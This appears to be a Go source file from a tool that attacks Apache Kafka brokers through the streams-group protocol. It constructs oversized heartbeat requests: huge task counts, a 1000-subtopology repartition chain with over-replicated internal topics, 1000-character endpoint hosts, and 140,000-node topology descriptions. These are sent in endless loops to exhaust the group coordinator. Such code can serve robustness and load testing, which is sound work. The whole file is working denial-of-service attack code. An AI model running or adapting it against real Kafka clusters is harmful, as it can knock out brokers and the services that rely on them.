package main

import (
	"context"
	"crypto/rand"
	"fmt"
	"net"
	"strings"

	"github.com/twmb/franz-go/pkg/kmsg"
)

// This file contains the attacks on streams groups (KIP-1071).

type subtopology = kmsg.StreamsGroupHeartbeatRequestTopologySubtopology

func joinStreamsGroup(group string, subtopologies []subtopology) *kmsg.StreamsGroupHeartbeatRequest {
	none, id := []kmsg.TaskIDs{}, rand.Text()
	return &kmsg.StreamsGroupHeartbeatRequest{Version: 1, Group: group, MemberID: id, ProcessID: &id,
		RebalanceTimeoutMillis: 60_000, ActiveTasks: none, StandbyTasks: none, WarmupTasks: none,
		Topology: &kmsg.StreamsGroupHeartbeatRequestTopology{Subtopologies: subtopologies}}
}

// attackStreamsGroups sends the join requests that the next callback returns, and describes the groups that they join.
func attackStreamsGroups(ctx context.Context, t *target, next func(i int) *kmsg.StreamsGroupHeartbeatRequest) error {
	if err := t.createTopic(ctx, wideTopic, widePartitions); err != nil {
		return err
	}
	if err := awaitCoordinator(ctx, t, groupCoordinator); err != nil {
		return err
	}
	return insist(ctx, t, 10, func(c net.Conn, result func(int16)) error {
		for i := 0; ; i++ {
			join := next(i)
			response, err := call(c, join)
			if response != nil {
				result(response.(*kmsg.StreamsGroupHeartbeatResponse).ErrorCode)
			}
			if err == nil && i%10 == 9 {
				_, err = call(c, &kmsg.StreamsGroupDescribeRequest{Groups: []string{join.Group}})
			}
			if err != nil {
				return err
			}
		}
	})
}

// mostTasks returns a topology that is small to encode but has as many tasks as the coordinator allows.
func mostTasks() []subtopology {
	all := make([]subtopology, 50_000/widePartitions)
	for i := range all {
		all[i] = subtopology{SubtopologyID: fmt.Sprint(i), SourceTopics: []string{wideTopic}}
	}
	return all
}

// longestChain returns a topology with as many subtopologies as the coordinator allows, each of which feeds the
// previous one. The controller refuses to create the topology's internal topics, because they have too many replicas.
func longestChain() []subtopology {
	all := make([]subtopology, 1000)
	name := func(i int) string { return fmt.Sprint(strings.Repeat("r", 200), i) }
	for i := range all {
		all[i] = subtopology{SubtopologyID: fmt.Sprint(i), RepartitionSinkTopics: []string{name(i - 1)},
			RepartitionSourceTopics: []kmsg.TopicInfo{{Topic: name(i), ReplicationFactor: 9}}}
	}
	all[len(all)-1].RepartitionSourceTopics[0].NumPartitions = 1
	return all
}

func streamsTopologies(ctx context.Context, t *target) error {
	topologies := [][]subtopology{mostTasks(), longestChain()}
	return attackStreamsGroups(ctx, t, func(i int) *kmsg.StreamsGroupHeartbeatRequest {
		return joinStreamsGroup(rand.Text(), topologies[i%2])
	})
}

func streamsMembers(ctx context.Context, t *target) error {
	topology, offsets := mostTasks(), make([]kmsg.TaskOffset, widePartitions)
	for i := range offsets {
		offsets[i] = kmsg.TaskOffset{SubtopologyID: "0", Partition: int32(i)}
	}
	return attackStreamsGroups(ctx, t, func(i int) *kmsg.StreamsGroupHeartbeatRequest {
		join := joinStreamsGroup("crowded", topology)
		join.UserEndpoint = &kmsg.StreamsGroupHeartbeatRequestUserEndpoint{Host: strings.Repeat("h", 1000)}
		if i%20 == 0 {
			join.TaskOffsets = offsets
		}
		return join
	})
}

// streamsDescriptions sends topology descriptions with as many nodes as fit into a request (KIP-1331).
func streamsDescriptions(ctx context.Context, t *target) error {
	return cycle(ctx, t, 20, &kmsg.StreamsGroupTopologyDescriptionUpdateRequest{Group: "any", MemberID: "any",
		TopologyDescription: kmsg.TopologyDescription{Subtopologies: []kmsg.TopologyDescriptionSubtopology{{
			Nodes: make([]kmsg.TopologyDescriptionNode, 140_000)}}}})
}
